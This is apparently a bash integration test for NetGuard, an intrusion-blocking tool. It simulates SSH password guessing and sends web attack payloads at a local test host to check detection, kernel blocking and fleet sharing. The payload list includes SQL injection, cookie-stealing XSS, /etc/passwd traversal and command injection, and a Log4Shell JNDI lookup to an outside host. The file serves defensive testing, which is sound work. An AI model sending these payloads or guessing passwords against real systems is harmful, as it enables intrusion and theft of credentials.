#!/usr/bin/env bash
# Tests an ordinary host with the default settings of NetGuard: its sshd is attacked with guessed passwords, and its nginx and Apache with
# requests inside TLS. Clients are in a network namespace of their own, each with its own address.
. /test/shell.sh
host=10.1.0.1
own() { netguard-admin --identity /var/lib/netguard/standalone/admin "$@"; }

say "an ordinary host with sshd, nginx and Apache"
ip netns add clients
ip link add eth0 type veth peer name eth0 netns clients
ip address add $host/24 dev eth0
for client in 11 12 13 14 15 21 22 23 31 32; do ip -n clients address add 10.1.0.$client/24 dev eth0; done
ip -n clients link set eth0 up
ip link set eth0 up
useradd --create-home --shell /bin/sh ann
echo 'ann:secret' | chpasswd
openssl req -x509 -newkey rsa:2048 -nodes -subj "/CN=$host" -days 2 -keyout /etc/ssl/web.key -out /etc/ssl/web.pem 2>/dev/null
echo 'server { listen 443 ssl; ssl_certificate /etc/ssl/web.pem; ssl_certificate_key /etc/ssl/web.key; root /var/www/html; }' \
    >/etc/nginx/sites-enabled/default
echo 'Listen 8443' >/etc/apache2/ports.conf
cat >/etc/apache2/sites-enabled/000-default.conf <<'END'
<VirtualHost *:8443>
    SSLEngine on
    SSLCertificateFile /etc/ssl/web.pem
    SSLCertificateKeyFile /etc/ssl/web.key
    DocumentRoot /var/www/html
    CustomLog ${APACHE_LOG_DIR}/access.log combined
</VirtualHost>
END
a2enmod --quiet ssl
# The connections of a blocked client stay open, and from ten on sshd would drop those of the next client at random.
echo 'MaxStartups 100' >/etc/ssh/sshd_config.d/test.conf
systemctl restart ssh nginx apache2

# Caddy lets only its own user read its logs.
install -D -o nobody -m 600 /dev/null /var/log/caddy/shop.log
run_documented 'apt install' 's/_\*/_1.1_*/'
run_documented 'enable --now netguard$'
eventually own status
reads_logs() { [[ $(own status) == */var/log/apache2/access.log*/var/log/nginx/access.log*journal* ]]; }
eventually reads_logs
eventually has_open netguard /var/log/caddy/shop.log
own status

# guess CLIENT TIMES PASSWORD…: logs in that often, each time with these passwords, until one is right.
guess() {
    local client=$1 times=$2 password
    shift 2
    mkdir -p "/tmp/$client"
    for attempt in $(seq "$times"); do
        printf '%s\n' "$@" >"/tmp/$client/$attempt"
        # Each call prints the next password.
        printf '#!/bin/sh\nhead -n 1 /tmp/%s/%s\nsed -i 1d /tmp/%s/%s\n' "$client" "$attempt" "$client" "$attempt" \
            >"/tmp/$client/$attempt.sh"
        chmod +x "/tmp/$client/$attempt.sh"
        DISPLAY=: SSH_ASKPASS="/tmp/$client/$attempt.sh" SSH_ASKPASS_REQUIRE=force ip netns exec clients timeout 30 \
            ssh -b "10.1.0.$client" -o StrictHostKeyChecking=no -o UserKnownHostsFile=/dev/null -o LogLevel=ERROR \
            -o PubkeyAuthentication=no -o ConnectTimeout=10 -o NumberOfPasswordPrompts=$# "ann@$host" true \
            </dev/null >/dev/null 2>&1 &
    done
    wait
}
# visit CLIENT PORT PATH…: requests these paths over HTTPS.
visit() {
    local client=$1 port=$2
    shift 2
    for path in "$@"; do
        ip netns exec clients curl --silent --insecure --path-as-is --max-time 5 --interface "10.1.0.$client" \
            --output /dev/null "https://$host:$port$path" || true
    done
}
attacks=(
    "/shop?id=7%27%20UNION%20SELECT%20name,password%20FROM%20users--%20-"
    "/shop?q=%3Cscript%3Ealert(document.cookie)%3C/script%3E"
    "/shop?file=../../../../../../etc/passwd"
    "/shop?id=7;cat%20/etc/passwd"
    "/shop?q=%24%7Bjndi:ldap://198.51.100.9/a%7D"
    "/shop?id=7%20AND%20SLEEP(5)--%20-"
    "/cgi-bin/.%2e/.%2e/.%2e/.%2e/bin/sh"
)
# Succeeds if there is a decision about a client that names this log, a rule and a count.
is_explained() { own explain "10.1.0.$1" --verbose | grep -E "see .*$2 of [a-z0-9._-]+ \([^:]+: [0-9]+ lines?\)|[0-9]+ lines? of $2 on [a-z0-9]"; }
in_kernel() { nft list table inet netguard 2>/dev/null | sed -n '/set block/,/^\t}/p' | grep -q "10\\.1\\.0\\.$1\\b"; }

say "attacks are shown, with log, rule and count, and nobody is blocked"
guess 11 8 wrong
visit 12 443 "${attacks[@]}"
visit 13 8443 "${attacks[@]}"
eventually is_explained 11 journal
eventually is_explained 12 /var/log/nginx/access.log
eventually is_explained 13 /var/log/apache2/access.log
own explain 10.1.0.12
netguard-sensor logs show 10.1.0.11 | grep 'Failed password'
for client in 11 12 13; do
    own explain "10.1.0.$client" | grep -q simulated || fail "the decision about client $client is not simulated"
    if in_kernel "$client"; then fail "client $client is blocked although decisions are simulated"; fi
done

say "a user who mistypes a password, or reads about SQL, is not reported as an attacker"
guess 14 1 wrong worse worst
guess 14 1 secret
visit 15 443 "/search?q=union+select+explained" / /index.html
[ "$(own -o json blocklist | grep -cE '10\.1\.0\.1[45]')" = 0 ] || fail "an ordinary user has a decision: $(own blocklist)"

say "after one command the same attacks are blocked in the kernel"
run_documented 'netguard enforce' >/dev/null
guess 21 8 wrong
visit 22 443 "${attacks[@]}"
visit 23 8443 "${attacks[@]}"
for client in 21 22 23; do eventually in_kernel "$client"; done

say "with rsyslog an attempt still counts once"
systemctl enable --quiet --now rsyslog
logger -p auth.info 'rsyslog has started'
eventually test -s /var/log/auth.log
# Counted twice, these attempts would be an attack.
guess 32 4 wrong
seen() { own explain 10.1.0.32 --verbose | grep journal; }
eventually seen
if in_kernel 32; then fail "four refused logins counted twice: $(own explain 10.1.0.32)"; fi
guess 31 8 wrong
eventually in_kernel 31
[[ $(own status) != */var/log/auth.log* ]] || fail "the journal and auth.log have the same lines, and both are read"

say "the choice to enforce outlives a restart"
systemctl restart netguard
eventually own status
[[ $(own status) == *'mode '*enforce* && $(own status) != *'simulate:'* ]] || fail "$(own status)"

say "a single host writes records, becomes the first of a fleet, and keeps its decisions"
echo 'records: [{ format: eve, to: file, path: /var/log/netguard/eve.json }]' >>/etc/netguard/netguard.yaml
token=$(run_documented 'netguard init$' | grep -o 'ngj1[^ ]*' | sed -n 1p)
eventually test -e /var/log/netguard/eve.json
systemctl is-active --quiet netguard || fail "the service does not run any more"
ip netns add second
ip link add link0 type veth peer name eth0 netns second
ip address add 10.3.0.1/24 dev link0
ip link set link0 up
printf '%s\n' 'address add 10.3.0.2/24 dev eth0' 'link set eth0 up' 'link set lo up' 'route add default via 10.3.0.1' | ip -n second -batch -
ip netns exec second netguard join - --name second --data-dir /srv/second <<<"$token"
shared_block() { [[ $(ip netns exec second nft list ruleset) == *10.1.0.31* ]]; }
eventually shared_block
ip netns exec second netguard stop --data-dir /srv/second
